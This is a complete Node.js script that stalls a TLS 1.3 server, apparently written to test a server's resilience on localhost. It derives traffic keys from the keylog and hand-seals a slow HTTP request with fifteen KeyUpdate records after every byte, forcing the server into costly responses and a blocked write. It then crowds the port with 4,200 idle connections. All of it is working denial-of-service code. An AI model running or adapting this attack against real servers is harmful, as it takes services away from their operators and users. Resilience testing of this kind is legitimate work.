// A stranger who stalls a TLS port: node stall.mjs PORT. It makes the server block in a write, crowds it with idle
// connections, prints a line, and holds its socket until it is killed. It is a process of its own because it computes for seconds.
import { createCipheriv, hash } from 'node:crypto'
import { once } from 'node:events'
import { connect } from 'node:net'
import { Duplex } from 'node:stream'
import { setTimeout as sleep } from 'node:timers/promises'
import { connect as connectByTls } from 'node:tls'

const CROWD = 4200
/** A server gives a request ten seconds. If the sealing takes most of that, the attack has failed, and the program exits 1. */
const PATIENCE_MS = 7000
const [APPLICATION_DATA, HANDSHAKE] = [23, 22]
const KEY_UPDATE = Buffer.from([24, 0, 0, 1, 1, HANDSHAKE])
const port = Number(process.argv[2])

/** Returns a function that gives TLS 1.3's expansion of a secret under one label. It spells HMAC out, which is several times faster. */
function expansion(label, length) {
  const inner = Buffer.concat([Buffer.alloc(64, 0x36), Buffer.from([0, length, 6 + label.length]), Buffer.from(`tls13 ${label}\0\x01`)])
  const outer = Buffer.alloc(96, 0x5c)
  return (secret) => {
    for (let i = 0; i < 32; i++) {
      inner[i] = secret[i] ^ 0x36
      outer[i] = secret[i] ^ 0x5c
    }
    outer.write(hash('sha256', inner, 'latin1'), 64, 'latin1')
    return Buffer.from(hash('sha256', outer, 'latin1').slice(0, length), 'latin1')
  }
}

const [keyOf, ivOf, nextOf] = [expansion('key', 16), expansion('iv', 12), expansion('traffic upd', 32)]

/** Seals the records of a slow request by hand. Between its bytes are KeyUpdates, each of which the server must answer. */
function slowRequest(secret) {
  const request = Buffer.from(`GET / HTTP/1.1\r\nX: ${'x'.repeat(16_000)}`)
  const records = Buffer.alloc(request.length * 16 * 27)
  let [sequence, end] = [0, 0]
  const seal = (content) => {
    const [nonce, header] = [ivOf(secret), Buffer.from([APPLICATION_DATA, 3, 3, 0, content.length + 16])]
    nonce[11] ^= sequence++
    const cipher = createCipheriv('aes-128-gcm', keyOf(secret), nonce).setAAD(header)
    for (const part of [header, cipher.update(content), cipher.final(), cipher.getAuthTag()]) end += part.copy(records, end)
  }
  for (const byte of request) {
    seal(Buffer.from([byte, APPLICATION_DATA]))
    // The server takes only 16 records in a row that carry no data.
    for (let i = 0; i < 15; i++) {
      seal(KEY_UPDATE)
      secret = nextOf(secret)
      sequence = 0
    }
  }
  return records.subarray(0, end)
}

// The handshake's last flight is held back until the sealing is done, so that the time for the request starts only then.
const raw = connect(port, '127.0.0.1').on('error', () => {})
let secret
const flight = []
const wire = new Duplex({
  read() {},
  write(chunk, _, done) {
    if (secret) flight.push(chunk)
    else raw.write(chunk)
    done()
  },
})
raw.on('data', (chunk) => wire.push(chunk))
const client = connectByTls({ socket: wire, rejectUnauthorized: false, minVersion: 'TLSv1.3', ciphers: 'TLS_AES_128_GCM_SHA256' })
client.on('keylog', (line) => {
  const [label, , hex] = line.toString().trim().split(' ')
  if (label === 'CLIENT_TRAFFIC_SECRET_0') secret = Buffer.from(hex, 'hex')
})
await once(client, 'secureConnect')
const began = Date.now()
await sleep(100)
raw.pause().write(Buffer.concat([...flight, slowRequest(secret)]))
if (Date.now() - began > PATIENCE_MS) process.exit(1)
await sleep(4000)

const crowd = []
while (crowd.length < CROWD) {
  crowd.push(connect(port, '127.0.0.1').on('error', () => {}))
  if (crowd.length % 100 === 0) await sleep(20)
}
await sleep(1000)
for (const socket of crowd) socket.destroy()
console.log('held')
setInterval(() => {}, 1000)
